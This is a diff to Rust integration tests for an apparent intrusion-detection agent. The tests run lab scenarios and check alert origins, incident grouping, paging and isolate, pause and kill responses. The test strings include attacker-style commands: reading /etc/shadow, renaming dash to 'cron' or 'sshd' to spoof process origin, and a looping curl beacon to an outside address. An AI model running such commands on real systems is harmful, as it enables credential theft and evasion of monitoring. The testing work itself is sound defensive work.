@@ -1,5 +1,8 @@
 //! Runs administration and intrusion scenarios in the `dev/lab` environment, with real systemd,
 //! sshd, cron and Apache.
+//!
+//! The lab has three monitored hosts (web-1, db-1 and app-1). Users log in to them from SSH clients
+//! A to D, each of which has its own address.
 
 #![expect(clippy::unwrap_used, reason = "tests panic on errors")]
 
@@ -53,7 +56,7 @@ fn scenario_alerts_have_correct_origins() {
     assert_eq!(lab.alerts().unwrap(), [] as [Value; 0]);
 
     // Routine work. Alice opens a new connection for each command.
-    let alice = format!("login | alice | {}", Lab::A);
+    let alice = format!("login | alice | {}", Lab::CLIENT_A);
     check_origins(
         &lab.run_scenario("administration").unwrap(),
         &on_all_hosts(&alice),
@@ -67,10 +70,10 @@ fn scenario_alerts_have_correct_origins() {
     }
 
     // Client A started tmux, but only client B is logged in when the command is typed.
-    let tmux = format!("db-1 | login | alice | {} | tmux", Lab::B);
+    let tmux = format!("db-1 | login | alice | {} | tmux", Lab::CLIENT_B);
     check_origins(&lab.run_scenario("tmux").unwrap(), &[tmux]);
 
-    let attacker = format!("app-1 | login | alice | {}", Lab::C);
+    let attacker = format!("app-1 | login | alice | {}", Lab::CLIENT_C);
     check_origins(&lab.run_scenario("stolen-key").unwrap(), &[attacker]);
 
     let web_shell = lab.run_scenario("web-shell").unwrap();
@@ -86,7 +89,10 @@ fn scenario_alerts_have_correct_origins() {
     assert_eq!(web_shell[0]["rule"], "Shell started by a web server");
 
     let quiet = lab.run_scenario("quiet-intruder").unwrap();
-    check_origins(&quiet, &[format!("web-1 | login | deploy | {}", Lab::D)]);
+    check_origins(
+        &quiet,
+        &[format!("web-1 | login | deploy | {}", Lab::CLIENT_D)],
+    );
     assert!(!has_priority(&quiet, "Critical") && !has_priority(&quiet, "Error"));
 }
 
@@ -95,7 +101,7 @@ fn login_cannot_spoof_another_origin() {
     let Some(lab) = start_or_skip("origin spoofing in the lab") else {
         return;
     };
-    let attacker = format!("db-1 | login | alice | {}", Lab::C);
+    let attacker = format!("db-1 | login | alice | {}", Lab::CLIENT_C);
     let backup_alerts = |command: &str| {
         let mut alerts = lab.log_in("C", "alice@db-1", command).unwrap();
         alerts.retain(|alert| alert["output_fields"]["proc.name"] == "tar");
@@ -108,7 +114,7 @@ fn login_cannot_spoof_another_origin() {
     for disguise in [
         format!(
             "SSH_CONNECTION='{} 1 10.77.0.12 22' INVOCATION_ID=1 {backup}",
-            Lab::A
+            Lab::CLIENT_A
         ),
         format!("cp /bin/dash cron; ./cron -c '{backup}'"),
         format!("cp /bin/dash sshd; sudo ./sshd -c '{backup}' </dev/tcp/web-1/22"),
@@ -128,7 +134,7 @@ fn login_cannot_spoof_another_origin() {
     assert_eq!(in_container[0]["output_fields"]["container.id"], id[..12]);
 
     // `systemd --user` and `screen` run the command on the attacker's behalf. The origin is still
-    // the attacker's login, with the program as its entry point.
+    // the attacker's login, with `systemd --user` or `screen` as its entry point.
     let unit = format!("systemd-run --user --wait --unit=password-report {backup}");
     check_origins(
         &backup_alerts(&unit),
@@ -138,8 +144,8 @@ fn login_cannot_spoof_another_origin() {
     check_origins(&backup_alerts(&screen), &[format!("{attacker} | screen")]);
 
     // `at` runs the command later, so the origin has the login's user but not its address.
-    let later = format!("echo '{backup}; touch done' | at now; until rm done; do sleep 0.2; done");
-    let origin = format_origin(&backup_alerts(&later)[0]);
+    let at_job = format!("echo '{backup}; touch done' | at now; until rm done; do sleep 0.2; done");
+    let origin = format_origin(&backup_alerts(&at_job)[0]);
     assert!(origin.starts_with("db-1 | login | alice | atd"), "{origin}");
 
     // An agent that starts in the middle of a login still finds the login's address.
@@ -191,7 +197,7 @@ fn count_pages(lab: &Lab) -> usize {
     })
     .unwrap();
 
-    let events = lab.received("pagerduty").unwrap();
+    let events = lab.received_bodies("pagerduty").unwrap();
     let triggers = events
         .iter()
         .filter(|event| event["event_action"] == "trigger");
@@ -228,13 +234,16 @@ fn stolen_key_does_not_inherit_owners_triage_decision() {
     let login_from = |address| format!("app-1, login by alice from {address}");
 
     add_key("A");
-    let owner = open_groups(&lab).remove(0);
+    let owner_group = open_groups(&lab).remove(0);
     let mut pages = count_pages(&lab);
-    assert_eq!(owner["name"], login_from(Lab::A));
+    assert_eq!(owner_group["name"], login_from(Lab::CLIENT_A));
 
     let acknowledge = json!({"action": "acknowledge"});
     let resolve = json!({"action": "resolve", "classification": "benign", "note": "a new laptop"});
-    for (decision, client, address) in [(acknowledge, "B", Lab::B), (resolve, "C", Lab::C)] {
+    for (decision, client, address) in [
+        (acknowledge, "B", Lab::CLIENT_B),
+        (resolve, "C", Lab::CLIENT_C),
+    ] {
         triage_open_groups(&lab, decision);
         add_key(client);
 
@@ -252,11 +261,14 @@ fn stolen_key_does_not_inherit_owners_triage_decision() {
 
     // Each decision affected only its own incident, and the export includes the note.
     assert_eq!(
-        first_incident_details(&lab, &owner)["incident"]["status"],
+        first_incident_details(&lab, &owner_group)["incident"]["status"],
         "acknowledged"
     );
     let resolved = lab.get("/api/v1/incidents?classification=benign").unwrap();
-    assert_eq!(names(items(&resolved["incidents"])), [login_from(Lab::B)]);
+    assert_eq!(
+        names(items(&resolved["incidents"])),
+        [login_from(Lab::CLIENT_B)]
+    );
 
     let export = format!(
         "/api/v1/incidents/{}/export",
@@ -278,38 +290,39 @@ fn two_host_intrusion_creates_three_linked_groups() {
     lab.run_scenario("web-shell").unwrap();
 
     let groups = open_groups(&lab);
-    let group = |prefix: &str| {
+    let find_group = |prefix: &str| {
         let found = groups
             .iter()
             .find(|group| text(&group["name"]).starts_with(prefix));
         found.unwrap_or_else(|| panic!("no group starts with `{prefix}`: {:?}", names(&groups)))
     };
 
-    // The cluster only gets an agent's rules, and their advice, after the first few heartbeats.
+    // The cluster only gets an agent's rules, which contain the advice shown for an incident, after
+    // the first few heartbeats.
     let web_server = wait_for("rule advice", TIMEOUT, || {
-        let details = first_incident_details(&lab, group("web-1, service apache2"));
+        let details = first_incident_details(&lab, find_group("web-1, service apache2"));
         (!items(&details["advice"]).is_empty()).then_some(details)
     })
     .unwrap();
-    let login = first_incident_details(&lab, group("db-1, login by deploy from"));
-    let job = first_incident_details(&lab, group("web-1, scheduled job for www-data"));
+    let login = first_incident_details(&lab, find_group("db-1, login by deploy from"));
+    let job = first_incident_details(&lab, find_group("web-1, scheduled job for www-data"));
     assert_eq!(groups.len(), 3, "{:?}", names(&groups));
     assert_eq!(
         web_server["entry_point"],
         "apache2, CGI program lookup, as www-data"
     );
 
-    let related = |details: &Value| -> BTreeSet<String> {
+    let related_ids = |details: &Value| -> BTreeSet<String> {
         let related = items(&details["related"]).iter();
         related
             .map(|other| text(&other["incident"]["id"]).to_owned())
             .collect()
     };
     let id = |details: &Value| text(&details["incident"]["id"]).to_owned();
-    assert_eq!(related(&login), [id(&web_server), id(&job)].into());
+    assert_eq!(related_ids(&login), [id(&web_server), id(&job)].into());
 
-    // The job downloads the same URL as the web server did.
-    assert_eq!(related(&web_server), [id(&login), id(&job)].into());
+    // The job is related to the web server's incident because both download the same URL.
+    assert_eq!(related_ids(&web_server), [id(&login), id(&job)].into());
 
     // Every incident triggers a page. The web server and login incidents start with a warning and
     // page again when a more severe alert follows.
@@ -342,7 +355,7 @@ fn silenced_backup_command_still_pages_when_run_from_a_login() {
 
     lab.log_in("C", "alice@db-1", &format!("sudo {BACKUP}"))
         .unwrap();
-    let login = format!("db-1, login by alice from {}", Lab::C);
+    let login = format!("db-1, login by alice from {}", Lab::CLIENT_C);
     assert_eq!(names(&open_groups(&lab)), [login]);
     assert_eq!(count_pages(&lab), 2);
 }
@@ -406,7 +419,7 @@ fn quiet_attacker_gets_own_group_and_page_amid_admin_work() {
 
     lab.run_scenario("quiet-intruder").unwrap();
 
-    let login = format!("web-1, login by deploy from {}", Lab::D);
+    let login = format!("web-1, login by deploy from {}", Lab::CLIENT_D);
     assert_eq!(names(&open_groups(&lab)), [login]);
     assert_eq!(count_pages(&lab), pages_before + 1);
 }
@@ -417,7 +430,10 @@ fn long_intrusion_activity_survives_loss_of_agent_and_journal() {
         return;
     };
     let alerts = lab.run_scenario("long-intrusion").unwrap();
-    check_origins(&alerts, &[format!("app-1 | login | deploy | {}", Lab::C)]);
+    check_origins(
+        &alerts,
+        &[format!("app-1 | login | deploy | {}", Lab::CLIENT_C)],
+    );
     let path = format!("/api/v1/incidents/{}", text(&alerts[0]["incident"]));
 
     // The scenario has one command per line. Recorded command lines omit redirections and redact
@@ -461,13 +477,13 @@ fn long_intrusion_activity_survives_loss_of_agent_and_journal() {
         ]
     );
 
-    // The login banner scripts must not show up as notable indicators, and searching for the
+    // The login banner scripts must not produce any non-routine indicators, and searching for the
     // attacker's source address must find the host.
-    let notable = items(&activity["indicators"])
+    let non_routine = items(&activity["indicators"])
         .iter()
         .filter(|indicator| indicator["routine"] == false);
     assert_eq!(
-        Vec::from_iter(notable.map(|indicator| text(&indicator["source"]))),
+        Vec::from_iter(non_routine.map(|indicator| text(&indicator["source"]))),
         ["/tmp/fontd", "curl", "curl", "the login", "curl"]
     );
     let address = json!({"text": "198.51.100.30"});
@@ -546,7 +562,7 @@ fn isolates_pauses_and_kills_attacker_login_under_systemd() {
     let on_host = |script: &str| lab.run(&["on", "web-1", "sh", "-c", script]).unwrap();
 
     // Alice and the attacker each start a daemon. The attacker's daemon appends a line to
-    // `/tmp/runs` on every iteration, and to `/tmp/reaches` after every successful download.
+    // `/tmp/runs` on every iteration, and to `/tmp/downloads` after every successful download.
     lab.log_in(
         "A",
         "alice@web-1",
@@ -556,7 +572,7 @@ fn isolates_pauses_and_kills_attacker_login_under_systemd() {
     let intrusion = "sudo head -c 0 /etc/shadow
         nohup sleep 902 >/dev/null 2>&1 &
         setsid --fork sh -c 'while sleep 0.2; do
-            echo >>/tmp/runs; curl -s -m 1 -o /dev/null http://203.0.113.80/update && echo >>/tmp/reaches
+            echo >>/tmp/runs; curl -s -m 1 -o /dev/null http://203.0.113.80/update && echo >>/tmp/downloads
         done' >/dev/null 2>&1";
     let alerts = lab.log_in("C", "deploy@web-1", intrusion).unwrap();
 
@@ -567,7 +583,7 @@ fn isolates_pauses_and_kills_attacker_login_under_systemd() {
         Lab::script().display()
     );
     lab.run(&["outside", "sh", "-c", &second_session]).unwrap();
-    let act = |action: &str| {
+    let apply_action = |action: &str| {
         let result = respond(&lab, &alerts[0], "sleep 902", action, "login");
         assert_eq!(result["result"], "applied", "{result}");
     };
@@ -576,24 +592,24 @@ fn isolates_pauses_and_kills_attacker_login_under_systemd() {
             "sleep 1.2; a=$(wc -l <{file}); sleep 3; [ $a = $(wc -l <{file}) ] || echo yes"
         )) == "yes\n"
     };
-    assert!(is_growing("/tmp/reaches"));
+    assert!(is_growing("/tmp/downloads"));
 
-    act("isolate");
-    assert!(!is_growing("/tmp/reaches") && is_growing("/tmp/runs"));
+    apply_action("isolate");
+    assert!(!is_growing("/tmp/downloads") && is_growing("/tmp/runs"));
     assert_eq!(
         on_host("tiercel-agent response undo --all"),
         "actions undone: 1\n"
     );
-    assert!(is_growing("/tmp/reaches"));
+    assert!(is_growing("/tmp/downloads"));
 
     // systemd kills the agent and the responder together, then restarts them. This must lift both
     // the isolation and the pause.
-    act("isolate");
-    act("pause");
+    apply_action("isolate");
+    apply_action("pause");
     assert!(!is_growing("/tmp/runs"));
     on_host("systemctl kill --signal=KILL tiercel-agent");
     wait_for("the pause to be lifted", TIMEOUT, || {
-        is_growing("/tmp/reaches").then_some(())
+        is_growing("/tmp/downloads").then_some(())
     })
     .unwrap();
 
@@ -611,7 +627,7 @@ fn isolates_pauses_and_kills_attacker_login_under_systemd() {
     let alert = alerts
         .iter()
         .filter(|alert| text(&alert["rule"]).starts_with("Sensitive file read"))
-        .find(|alert| alert["output_fields"]["origin.address"] == Lab::C)
+        .find(|alert| alert["output_fields"]["origin.address"] == Lab::CLIENT_C)
         .unwrap();
     let killed = respond(&lab, alert, "sleep 902", "kill", "login");
     assert_eq!(killed["result"], "applied", "{killed}");
